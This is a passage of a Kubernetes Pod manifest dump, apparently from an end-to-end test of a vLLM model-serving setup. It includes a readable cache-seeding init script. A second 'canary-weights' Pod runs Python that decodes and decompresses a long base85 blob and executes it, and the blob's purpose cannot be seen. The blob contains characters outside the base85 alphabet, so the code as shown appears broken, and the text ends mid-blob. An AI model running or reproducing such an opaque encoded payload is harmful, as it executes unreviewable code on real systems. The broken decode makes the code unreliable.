    - name: ENTRY_ADDRESS
      value: canary-1-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "1"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    - name: MODEL_PATH
      value: /gangway/volume/weights/Qwen--Qwen3-14B/2222222222222222222222222222222222222222
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/triton
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: vllm
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-cwszr
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import sys, traceback
      try:
          exec(sys.argv.pop(1), {"__name__": "__main__"})
      except Exception:
          traceback.print_exc()
    - |
      """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

      The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
      text, so it has no dollar sign.
      """

      import os
      import shutil
      import sys
      import tempfile
      from contextlib import suppress
      from fnmatch import fnmatch
      from pathlib import Path

      # Each node has taken what those before it had, so the latest few have nearly everything.
      SOURCES = 4
      # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
      LARGE_BYTES = 1 << 20
      NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


      def entries(folder: Path) -> list[Path]:
          return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


      def state(path: Path) -> object:
          if path.is_dir():
              return {entry.name: state(entry) for entry in entries(path)}
          status = path.stat()
          return status.st_size, status.st_mtime_ns


      class Seed:
          def __init__(self, source: Path, own: Path) -> None:
              self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
              self.own = own

          def add_missing(self, source: Path, target: Path) -> None:
              for entry in entries(source):
                  # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                  with suppress(OSError):
                      if not (target / entry.name).exists():
                          self.add(entry, target / entry.name)
                      elif entry.is_dir():
                          self.add_missing(entry, target / entry.name)

          def add(self, source: Path, target: Path) -> None:
              """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
              with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                  before = state(source)
                  self.copy(source, Path(scratch, "copy"))
                  if state(source) == before:
                      Path(scratch, "copy").rename(target)

          def copy(self, source: Path, target: Path) -> None:
              if source.is_dir():
                  target.mkdir()
                  for entry in entries(source):
                      self.copy(entry, target / entry.name)
              elif source.suffix in (".json", ".py"):
                  # Triton and vLLM list their files with whole paths.
                  target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
              elif source.stat().st_size < LARGE_BYTES:
                  shutil.copy(source, target)
              else:
                  try:
                      os.link(source, target)
                  except OSError:
                      shutil.copy(source, target)


      def seeded_at(node: Path) -> float:
          try:
              return (node / ".seeded").stat().st_mtime
          except OSError:
              return 0


      def main() -> None:
          caches = Path(sys.argv[1])
          own = caches / "nodes" / sys.argv[2]
          own.mkdir(parents=True, exist_ok=True)
          others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
          # Pods of Gangway 0.4.0 compile to the folder of the model itself.
          for source in [*others[:SOURCES], caches]:
              with suppress(OSError):
                  Seed(source, own).add_missing(source, own)
          (own / ".seeded").touch()


      if __name__ == "__main__":
          main()
    - /gangway/caches/Qwen--Qwen3-14B
    - $(GANGWAY_NODE_NAME)
    env:
    - name: ENTRY_ADDRESS
      value: canary-1-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "1"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: gangway-caches
    resources: {}
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-cwszr
      readOnly: true
  nodeName: node-0
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
  - emptyDir: {}
    name: gangway-scratch
  - name: kube-api-access-cwszr
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:08Z"
  hostIP: 127.0.0.1
  initContainerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: gangway-caches
    ready: true
    restartCount: 0
    started: false
    state:
      terminated:
        exitCode: 0
        finishedAt: "2027-01-01T17:38:08Z"
        reason: Completed
        startedAt: "2027-01-01T17:38:08Z"
  phase: Running
  podIP: 10.244.0.24
  podIPs:
  - ip: 10.244.0.24
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:08Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    linkerd.io/inject: disabled
    test.gangway.dev/behavior: external
  creationTimestamp: "2027-01-01T17:38:07Z"
  generateName: canary-weights-1d683e-
  generation: 1
  labels:
    batch.kubernetes.io/controller-uid: a14c2272-6ce9-49b8-a3e7-fcf399421a29
    batch.kubernetes.io/job-name: canary-weights-1d683e
    controller-uid: a14c2272-6ce9-49b8-a3e7-fcf399421a29
    gangway.dev/weights-of: canary
    job-name: canary-weights-1d683e
    sidecar.istio.io/inject: "false"
  name: canary-weights-1d683e-ctw6c
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: batch/v1
    blockOwnerDeletion: true
    controller: true
    kind: Job
    name: canary-weights-1d683e
    uid: a14c2272-6ce9-49b8-a3e7-fcf399421a29
  uid: 2d928e1b-eb68-4464-8611-944ff26cc781
spec:
  affinity:
    podAffinity:
      preferredDuringSchedulingIgnoredDuringExecution:
      - podAffinityTerm:
          labelSelector:
            matchLabels:
              modelserving.volcano.sh/name: canary
          topologyKey: kubernetes.io/hostname
        weight: 100
  automountServiceAccountToken: false
  containers:
  - command:
    - python3
    - -c
    - |-
      import base64,zlib
      s=zlib.decompress(base64.b85decode('c-pjAXOrVB68`RA!TSlxqtWKAE7xf+=k(@eyHprjHaik%0ZrJs`R_*qrsSP)d4nXN!_ygeMh}GRz6b84R+h+N)W(rt=}9/-i*,B|WDF=*caxh8WU{Xh2AKF:/;5;_z.d3o#ca#:F!ta;WOfJFu9v.bo1MndOR@1B1}6J@a:b2IM`kPt=Ad=D#kZ3KMCwir%:;pKGA%i?/3n4FFjMupUsj)c%%5v3uW=R091LS8d,rgmzL~lCt=~)}H=|VhBf(.U0OIS(8,-X8wA0/ck!,)(*H:ItEbYUj9aNJF?-McuA11Ia8*23RO}o1pnfFH8+c67oUsqs^(pATm/#GB^XjJvyYE|`80cZRGRj/DZ53w51NNp=GdV:P8We@1i%F4ZB{,iz37b1nk!IixC3dxrdOp.Gaa:w3X7SOM(GYewiQd+51TuH_INx-U?)~)@{c0nAo7xA#u#/2qxB%.qeFTkYJ@ZH*}/*RGJlK#c|lf7WpoH63Wn4E.PVU9djeuR},,T}7tU)X7wasFCgsa`Yj8)LL7esj%X#5_j{a4lWSwSeZuf(YnH+e+oP+JaTPidUj}j%1juV2ZNN.Gr5rtTw=`R?RLgoVjUP=fE@~/HaH#u-{lPQTYj!as^ras|9Kg;9KR5w8ah;%Z@1R.gV!|reV^;r=sZ})FtbsKo`-fqgNpJ2WKNE87Aw+0AU2BlU`l``Qi%HGkm-{|H,__py)Pf`pn.XGOM?a-B@pV(qHWAV@{O+7M9F5gR?VC@k8am9NQCZ{0G;=AYBG@WD1zjP51G57~m.O=;r.QbBcUYksV=55Z3oa!AaaJD6MFX|7%)yUKtOBwH:ru3i^zeWz/M#E!Dp8IncZaDX?pB,#Urz(sVS)zU@Kz9db_i9T~I%/KzvM-f;rG1xgnrLMv!RX#HMGf4W}rZK(|cJ.Nm,JQG1{=we_|/(L^w=cXuT4bD3s)4mdCbcyOj4NBN6=?(!uDkUP=CeSt/4N8^S/MrILCP8!35tH1q#-jz{je*)uyMk^uwNwJG3;(g%T%DCa^B/rQHk%)5:sFI)Wo:@goW!~+sCVxA:u;@bZyIV@2M(0g#!_?}GSt?2`h=Tnf7nax@q*@9,UeXNMid;vIp416PAXcW2E-1`@I!!KbmNP+f8TZf(T%TOmh1X_8)0W%m,{0}9HD3Y7%;+*YSyP}9tT!sIrnhQ,f;ox;c=kbvo+oCr_L|6QrGE)1CROd!yEq??0#hY0*{c(b-i?eKrVt51%syBlx`SoY1/qBxr@Z;,T=J.Fgu(4mU;GU`aD}cYbe#m3,0-x,R0YF6Eq!|ZRhSlee=XUW;CzXCvIETa}RB2wV3ktiYaH?G#+9/#IV:C01@P:BhXykznGl%4*5%DyJwwfPC#`Yl!J/4P{A4KS?w3zOcT3ceYs57x+69MQAQX1/61INpdUK9kD^X_B8m*RX);1/3W2SpKnoz+o`)jW:IT);B)RVvZNkC*K;X%}U4GEoLSQ^PXT8k;)9G4}+,^|i,YOoQ(alfQK)J1WG.ZS}7dyWs(A-mVjEkr;W.D3@uE`T5N58l|wrHMd@5-YHqBKbyM0ezt.9Ue+1.O16Un^*%W%n#bm(Jj:sWx,i73-fZu^hqSSE|(bF@n03N{0p41_mU+(l(Q_aTjO%sHJk}%f#d45Rwg7)}M/1_p4CTM(tbcn1iKXA22lylS=wsX7;wm9:nXBW%5oo5F:V_9_?`lNC8Aw%tBR/,u_lgh99t.e)qd?eoJ.jg%qE4k=a0jGF*uE,C,mb2,F(Wg_j)?u)2Vorf0)WFd|mxA~cY)M9dFg8vd%ki~4BgP3rFIaNmvw.R2_:pX5PJzV@fVb~JrOZufVz%n1!45odu8?T|Ni8nA/B5Q(LFKh?YP|K9n_aG4m`^}hh7Y2uV9D{m5;dgpJZv8sM5me1=K.5y9Rf72pmu?yYm_HHqg/aG7,aO|D`n;Epix.6?Z;`DwIJ7(#h29,GT+p=ck2uc)P4%j+CBm0nO^(E^kutk~S:K)tl!^SB6!M@yLd_UbzF;2f;i!.0T9=2bUE54pDw`WbvRCFGOhG!fz,!fk^+-9xV5Th18{_h!s@eVq-?_j%ru?m;0.CY@KyVdS~r;R1+C%X/@8*H3ec@8|;|I_8Vi/{w%Tk!fidIKKdg`C4_;N=brzQZnuVKn+Zw!)?K2S#4kNQ_mo#WG24:@R_lJ/P7^*}3k*d.S3|@k)BWjGPt3l*@qlT`ZX%l(*#Fi.{LEd:B:aSpUVul#?GB-f2TiI%zfJHcGi8ALewaXK4iwbgLD~Q%jVyKJ}#2(!dQCrG.6v0@{!wyB/:=(e/KaIE9Q/^{B^xP-/k`iXw0P{e24lv0;Y6%fTw@,QTn#b:hL7G|o|kX0+B+gw4C3{eI6w3+U!|(lq_#^lNo;6H^Go%Aw2yI^i;vX{s%YWwzY?dx:xV--2._2J8UT=*YMfJuW0c0jG1AG*3zaaE!{}I!0s@hK;ON``_(!NH#siy9dLTC.qsXjoA1,#fIu!Sp:ZGPykos7WE}926eG2iUaR?E=+#N/n99(/NkB0U7Tu2-1OX=-+O-szSH-dc_1!XH}77y.^*~(ChuvlfN@T^L_*UgGjBHvp?QI2hc?ypM_kg%CBp@9V#b1Wg.W_?nG~(I=wbwfX2|ktY^3dtJ*.wnPZw,w?x_QiuR-W#@)`w@KaSqcu3A*7dW8%ege8(@wk{fl!}0w|(09CfFdR=DsMT|RT{!;S5Bj~}df^UuvA^,ptp.T!@0``zaLS|Whi2n_-EG8ZKpNVEu_sP8s/=2S=lL2o)W-~zamcdK6/t_yxLUd:FF0yIEm==jGLtal`AJj1I/kJ}|MX;?*`kxkC!Kt?6.U~+0i7mNRfK?19:A0n7Nn_P#HQ%TBJSk*rbDFjP8?n-9%7{E+={b8pp8nbr!aujxjbToCU6cgU_lnSjKmV-nW9,#vfHSoU1`}/Q_(/TfUex6oiypZ#NMPlpg.wVc6,,E1W=d~PcF6XN5fz~edM^X@Mv*!Gj?x+VXyB5qs6s)!InNtJ.LVpp;M;s,5H^)X)*sGi-u+}/,-{Pe8=n2^p:??O~+zXu(K)|/`cR0Qpj{z261lDHpW*E^WcaTofwvUc0dU#bB6RPT~NvsWszR}NX@rAY(U`ysk4qLHF3)wp?JY,5AK/7SfRL9^!/Nh26C1(=if~hz=,vAiR3jy!G^s!h8*2:Op+Zvv{-7pZA2_1n}!xMU?%OfbYd}9s^bo3)3G}jgh6p4?RMIlwc@=nm=L0eCl(.tRDuy!rnJ,gyK),r-rT-ZoZTz0jVNs,dAc~s@GOWX,*}!lM)V:GHs@a2cW3G~Ygk?939*Jwm4;MaL8p+Gn+:mvy14t-)th^?7mCS`AeTPV7G~|ET=PTJKPbqgA21k@Cc@zrYKgQO#/fa5SVHtjIrGr-`{S{t,B}s%B_3v,{,6,8LOhzOW:iO~(5dl0Vc2Rv!yqixr7#;?eY#+^BPeDe1af:Y4IkZNyQZ%ZF(IyV.TPMU?uD{U#/FSGUuByFiXlXuty5z?wS}/,Dr*FfP|*i}78e,6tb?dVBT3}HJIiH.fANbjx!jr,ZBY@|pq4-10j:2chxh!A?Mtluo6IkGKl8;NRI#OknGsrcTE#Owo#Img#D;O#{pQOr@9PM##4%t!-Y=8M{y|qaGS,!5W+S;eonI}y^HQPy@b{kQA^},?6/=)Dqv{a3T`NuI,!KBnfGksG:hWJwj^}#lH7/cDC|+k!@7YxfC+p*N4}9i{?54P:D5ypU:ahjz9ulBkGN~U+U|t13F?+PNt:kr:@VEV@+{z)g@sJ;3.bT7HiU`V+ItG`4WyZEq4c!T%i!`c9I#1K7`8SqJLzv1`*qzu213kX`/fT@kmoafvl(3*Jrr=98VNz?W0xY3S#mkoCPW@TmR1bq+7t?tIX:95FPXd{,qDIU1`z:DllmeV,Ax*wEDJQ_i*G0~57K(RJ/h=4Mf21^XyxU_|46Rzxbu@^D?|3XF6%j~Nt`ogNQy2mw9cwRJuU/0.xTC0M??BS2nbUOW-GJgHw~BIe#+Nr8`ev:-N,ivv;Q!frGxrxWqf5kx49_Tfkz|sXK}~J5j~~l~l#xlIji0-7KIr-ANs6Id*8T.{Vd;b3:nD{#L6GX3FwyR!5AnDmnYsht*1s~pR+l:^6wG+D2K=B:.:qO2G~{k)Ivh^MF0~zVujl,1sdwvmers9nbKKtb#0l_J?Spyv-N3nC++YxS*Eptp?wsr,=.uC5n^6ESAbLHw,xF*Q+2@_6nkL0,zt:nN4pWb3y%)|uA2!I-;tu^r1%ImMpB5M8f.#/sRYvTnE:,avJ{bF~q?tFp@f_a|u6v.ui?77_hPg9wZpm)yWyR}g;XbN34*c:7PH_F_+`;Exic0EA3p66XJc{R.),04*=+DPfHyBKRcPG={0Mp742I5oDXMFwL_uELApY{:O1q0FX:L|%yjBh97+wmM9efQPZ`0BNVP~4*b`A{DZlfGj{!y;~%yZkqTR:9PU%KC2(qqKLx;3K*D)mrnBhSnv0Pg~IEc))!`juREifdj(_sp46keohp@n^N%lvS?rq{;b.D{J|ah/^UUZ@ntD@MVoa*^OcF(7q5t|qNaux;/l!kD-0Gf{X.dKkP_MiKP8ww;{gr,s;aS=sWvDNI*%DIg;HFF.w2.pVZM%Wxp,.}R-LKw8tG5{=G3Edj!HSKRK4oBqpEeJbjCMI:_ax1h}+4rw2sQC`|dvyP__Y?s!ctw?08^c.yPW%t:?A4SUmpZb*={xQgpeHv(wmu6#0bHp)gemx4.%1VYP*`+u-6rvcAFUddn3Gq+}tF_G1,Fq.!XK^HDC.x)Ry{CR3;RO|~x,s(Ym_xP*f~?^l2Cff0FmwoibB-QpTSbB8{gzb_9f{A3mh%757HGszUYT2}Ji)6::sMUF~DOPXB.Zv+fi^^|4HG:IvMzC{aZL;DtixJ9}ro^WRZ`/?DCGa}Su=ZBLL4RthVfVj;5Z6528P4!d@D^;;8:AMJwgtiMI-0tytn!cj.UKpqudl%X}vCY4U(vDUEA*}Pq|85Lqef3/qqru0lp;2hmqOSINK@)AIFXknYEGid+Pzi_E_|4YOnEZ)NDcT/G5mDCAixWK2QVf?CQn5)kR7T5dC%{JZW!gXOUFUY,N|OHXr{MJl05SwoVG{SkXK.Y1Y){nD!9gO.E0NR^l)XN(-hHdS/OyrBq{IH3usbs*LN}_btEww}-Fmfa`alGtrG5s:GoY1ZC;e?%UmE=^4=P4F.^P7!,9Po+M#CXvtRI^v/iu)4N#_V+fp:Cxh0j)%G9wMbgFwjRc=Tmj6zv(d^-W`W)l,NZZTk-~n)~xQV?f!3q!#Km2fTTMEAid((2r|0.`mHJ6hH:4g_:z_M~aXW?ZAPl=F90Sc7`|Yjjh/TfaIvIl%I|{0=z5}jYJsR.Qi=ue0=zu@^E@_cQ,Tj#S74_7vNE:ue^R;7J1|:_n*~YrBOY(.`Z#H:+5Y1YzoT{.P}Zc2qXoi:(oa)/dron5X:txBLzDZsIXeVh4j0XfkH+C3Dt8G%_,S-6`OV24mn!UPm+jkPO|rAecL8|_QwGi5SKM+#8o#Y5BzB-3/lp-Z`u9d2Sk%P)_,eR)Y`F_#5;MPc.ALbUCznmyj.H~Qxc~w-^.Vm(tCsT,_!1r)0bUOJC*|S9hn?l!(X7E)%B_/:}8U`+F6pw4y}cfVmhUkdnf!ufAPz+aQ3H(6a^A*?rJaXRfs1ct_GO:F*lL?sp4{q2`?DRz*XLqZqO^7Fhl@tm;HR!G7_6sCMJ}NT|Lvpiu2UV3og}lvfJ*4uXUOYXqgE%xF+un!%+mejRvGxw=.B(0WbFthk,%yLBU!7#%FYMB(DlB_=af-G.DvLsU^u4iyX^3zr}t#{)K/2f{@+wg2*RFbWU2^!5uWE#HD)ieI^?|Ji5X7;RI%yCz,Sf4RKzZ4CxXjA1D|NZAm(_tXrCf(DUaOjSpFUd^+Y:,^@(HwbQHy0;R.Dh^Hv)uG{t|Mui*^={QM){,e:s54rp-F(seJS:EW;uEC+2!_Bue#RcJvt~#PyZ3%Kb_QZiAs|;6Seaj33D`+{QwWj4fdhxEDE0T:g?9rOM7b@tsglY(`RK53g;fB5YA*A@=K;#,42ZMZWJAi;6=V#+F94(KHaiyA(JRZw**i08nR;)Qq_rMd;x@6Z8FPJ^AHRT#e.QC+T6#(MM{8vM*U.q:/q(=QLzKLP9gVAZ9J4T@W1SA3Mp8ftcX%-430cAsjA9brm3rua`_;Gt%_qg5dvV2RrgOUg/U2Dn~9v)w).ofx}k;8hg25^/n=hrUNd6J`I{~eoV(4qbhN7U?v)|a?L!rpsXel{MStR,t+b-i6U/np#HBF?P*:*,oq**8y~xJP~2T5*QKeuH/s6,O@/,c_#SeZI^iB9lD38OW7p6hwO!Z-Mzz_xYzsi{`1N0!Z1)Yl;Ut:wfM?KS=dfXX9Vd|3*9u^Lz@g@va~Ly^ImwE4tyD9zMYrJid3Ub@N%JmIvG4:}zx=n:v`l17.~U+w})p(K*@pBO!~L4{x5l9)0(XBkbW*x+f#oq|JN%Y`Y}.#%_460V%kEX%8yyJn/{3;jlc!Iw#o}UAx3w-VNmL{_gS~DRaupdyloc.SL;uePrSv?uUpdXYof9_^5ZNw/8vM;pg-!y(TFStXJ9_DoMp/Bq522@0G~pUk/rb!|ymMkwpC#v0E=br6=W#NOG=En_nAL-^t!ozz-v_04;,?f4+|%ky|_,aj_DqZRb4!wiq.nhw~4mQwf1Mk??AcR0MWWzDEd2bL6B,sh8x@ggS/i_EAanHC?ms))9Oo/j/XfD%hIA+M(MaH9zM.DGM1C;@|84p,Ed2k--#Klbx1t8p-^DXNmQ4@*5a{MIQZ`)-2d48jcyI0mb03z1+1P)l*bQFNxvA5L*2~?/:?4MJ~b:ey43T7s)PxI1MAWZ/l4KUffFpGD`im@(N;dnb*uKU4}HdrfF=q#Ot*iH,C!YE0X+de4L(*PwBsBVhoqLQ6rULWNfpM4SK,77g90o,r`wWa8.aP;wJ|Ay`pF:/gl?31H9)^,-i%;0Kv@.=7hRfbecT7aj8~af50Hc4DG41Jmt/uUDWKB%6gBgSI,)A/o_D%p~:@8N4NWE:XZase5}U2y/sXzbPkC~mqsFGK#8OMqrEP~G@?0,(B56,6ML/VmskPkoV@NdEypHW#?L{lxdNIW-ZBlQTiiL(ieJZ)R7-a7s#,#gU3i09C-OC?.y?9g(liXYgI0L!bEeYx6VB.|R)R+P9w{GREs+EwUBF`,_:jHYVq3?E0|GwpFA^J6;TyaODhF.x8GKml-OHZmlWd_K%8~9*RTU+j_^kvYl-sXc1xlG3D#EprHR=^VIsAs7@cM+pLx|Df+VtIV`b%Pg?9,Jxn{__^F9IeUY;yla?OpAlu6?|YDZ9A3-EegqB_X}bk=QupXFE5}lCzfazhv:jH*s/vzi|UaWEXD6Z{FXCkDdOBLC/MPEn9vxo,YzHCX#Ts8o2*eA5BesI36Mq26_|)`YH+*TwF@VuqbRtimR(Up*r.D7)2/tajK,z:8pI^Ta?qR38F!pk#nX8O_^KF5=KPDrPtPB(zC@CMgOr}bjVeu(7.4Jg)0!w,Ny%Ph^1{xm(L5rzJ2rN1Ae~x{?D({v(sPG%a|T)-p!^=T3n@a_2l_?e:*(V%Lni3*|*d{qyBICZ4.-bJ;w}892,H~ULn-u%W!8?IO57wnaS4tD5bf,)*w=T6MydTH6qo2PR^cxsc~OOm2L=Q:ERC86VSMFiIfChW6b{)oE6LSS^@VmdWXjhH*aBM)aq^Das368=3.DoQ1^OS-gK9%,3/Vh6riilAx0{%Nod*Hxb4bur1u/VZc#4hQ_`@(YaGR@9Yn.kvjF*Ecs??P2M69R8-%^=Aat/H/jOjqidU_53`;+zy~yXfpS5AINNb1tX=R=iSvR-M{C#r0%w!mTGI_OPP:X%RwwDBDWm:/Z{LuMA3eRp-Wp8V+L#MJ.F%`G!zv|M#_6eN`nmz5gYG;-Qp;21vuks2qE*s/t^#XZo/qE+11rSD^%8):50=N/;C}yg;UEFjrRW2yo)65Bb:,6|s1rs4Buc3.v#W%MVxfqurh*7zhp#@P-9qSgY{uxoTrd}0SX,+O.*Ec=WLBEEKoj}F:_D62Bu{L+t)XP5RseZxH_z{ghWw*UT53IQUh9QSZ,)NL:DXz|`t|u:%s?Kq!dAxS,Al25-C|4gx2TmvF(~lKkT=4~PB~=GPd|nk-OLE``H4~~Y^v4fOkGy?xt.g1oH%)Jq^}5R`ZhJv,b=HVV/zdbA6a6X0/-T:YuhI@73SmoKi#ZUk^fQi7x,0+e;b=FG9^e+{5+,8_+ZXAq,#q19OOo@p@g}e`VGQ_0^!J4JDsZ7I8cS/8_m^H#QW`5hhQGT{WemUD2a5crWA|4%KXDg.c}v=/Pnilkw_!_pCzTnI+a;Kk1cPz1Z#F:QVBb=`t%a`nPP*_J*jbqRYYrWHgFY5+x,1t{|KeSFeH9N%Eocw`{M*TXVZhrcq5*tgr`.+A0C`kB.`@R;P=6rBuZoA=9T09RC|F7)L37SU1dAXTN;*0kos13+MyKORc09cw{WSkJV)1#LpBx;Vj*+7XUOaIxKBX5G#!Fz%od6zZu}JIl%0uDQ+cwJgCw0N6sj/A9+;-E(h4.i/Q(Q5+?u~2U(pMSxaLC{z+IM`QwI5f`7Y)Iq.8L-ZCV{HkDp-^Y3b3?gW+Y(}z.F+4IoqOYyLlr8(YvkBO|tQS+`D|(Z6_63jF4Hq^{!-v:SF-!;)T9sP+HyHyKFgo=S{Ahseu%Q(ZTW~xdeN)PVPC^r!GZF.?dk_r=58.PLKQ.0KN(sKYT`g`H.3j#_ho^oiC`o5^;r1#~.0OEOd4/1IkGYva1ZH/0-7#h3qZp@{_ZJ(_fCqn#6d-PEpfuM@_!ono0BYl=h*8gng_,{pmv.A{ns?QEj8uecny7i?+uhX)Fon,TI!CEmQxqGFRBMY%VH/;_H/UJ5FRhX9E;|+!nQYlNm=a4VomfPiX}-gdwP1Z-xS6h7S9=XWNr)`:fHAd*?Nz*,yDBhf,Iz?TcJAe@dI?w+*(oHnRK*Gf}p+kl=L?4zJt``wwUR!fFB8f}cJ1=VatlKI!`(aF8zP3-2e*UiGLRy!hr76{dc8f^x^}{A}xhrjJ1:OW6U|:s3%(M?@KV(%lHef!+=tCjWv^{tH6+F9_woAe8?!5K7*kl(SzOhh{Q.X3!RR,Ro?#GQGitRA}-j!qvP#ekixxBOJKgIUbC2/Dc.t8)V}*MOkm=Z)r.5R-na-q-nLB*StRbH.elaoWFS=#`hK-TKI-D5qu,nCt#0Ld#ui%jxP%j9OPxuUKa1!-VM.xv}H_l4O{.#+i(;szaD9di,as)(BOE#{xi:I/#s3,d2SNPPw:m@1sdsAk7wJ7eyww=DE3vUwC_6,N!HLV@#nd=,,h2Z:K%K3@UH4CKpkq!l.{nQ3;x+Z)kN}m.`6C.1q=J0#F,2yLiFb83qBq|HYaIAVc_TCXpPHSPy`J,`r!-oShI)ArZA^xwRW=3qF!|6LV2W83(5Qc,qEc=!;k{|,R~|{-,3)0DY)D:iz?~Z49;+32t~H,rdpYo=(QwCsa~.+Qxiop0+d;/Pbu{Xzavd#/Vsgcdtwr6?xP_!n@LNzO1fOA?9dR}-nP,y0XT7-{lYccHBZ`w833F8;Yn=@p0Zcmp)STw8^R!CMXjAF,cg7NX)p_FJ!ldyWPq||C:`*o@TLq91(Q4uP3X22Ptv{5p@*6!2xWwMGCX)rNhb{%o/^y)O,chz2yA-l*g;f-xYW8-z)U?LWa~5a@H6|rg7jwJqPMbPiEUU/^K~wW^F2Vls:TAg!O4Dg8ms~Ph(leaNmA^hl}`pu-PHS98dMNe?uHTT_5dqg(YZ6#|4@5(CsE/.8IokO-wK3Ls^5i-L%Fc4hhZK*v/:^e;,`B0nZdhNjv-i!2NuwJ`wyx~NW?JIRc`N(feq4Lgjn+7Iofd;FDEuLmhShD+U5#WcU.3z05Q;Mm9}/Nm1F0Hgz+8kI8D5P)*0s|d3la,hTqaC:)m-efW2V+q1jW!yp.gTBM2d:g^3R+XzZ9:?no2jnmF-%fMITNB7C;Q6kH4e305+8b4+SGM:XDBlwS9aYyq;qb5#qn{%{-sLXlAs@?=dooVHPzATn7vfm./aEfL:bGp_(Pz}9{@l`xZ5Wr`CiKrp:Z!cf)*mPJ(=A87?~5Un3oQG.,CI7sIGvW};Ay3d2Xd9RlI1CrbL/;%a~6#3d7=xGeGX@#*5/-1kqoj.aS#@O0wU!J9egb;nPJx,:=go.z|n)9xj:G6}=7tQED8l2(.AM,k~*1d-0R|6uqTJ@;Tk#)fvbK;%{m2ylOMh|3}j%Sm6ic)%f{Poww5KRl}j`kUMvfH:C18WKC`oGP5#/b}9Xl!W0,#)cY;!lP^Xr/:8c99*%0rl`1cwz}TJ?/)nLz);X6AqP//T.Bvq54v%,7;t^?an+-DQhNL6-|2mituVQY10UWh-gyZLoj@cI+/nF3kT@s6Uzuthi56}G=Kx5%#`8YrgULt2!lYcrgny,*LmXOo3-#E7EZYdCe_BI+Ovp/P42GY!5O4Gy)%fBZ3T`|)bpWIKJYKK,d~,JM.ZG%k_8J2cBH/6*Gmk^rpe_i?;Q?p_^zI1+HS%#F15n#pGTZb2FBqV+RQPpZZ{4w0.ULvM|78-hec^Z2#R3UN?NLlMR^m+_BU0dbqgPr*SP3m%!l!0bQ;f*{zy34?SUs+NTb@4Nq@SQPO5+WA|mJ!GlK?f^56;*b,}}*K22K%=}?.q1LmXdB,kAlnIdHqo,}PR-C-_:;g2vcL6B9U@-2t)xYK!PBU^8uQ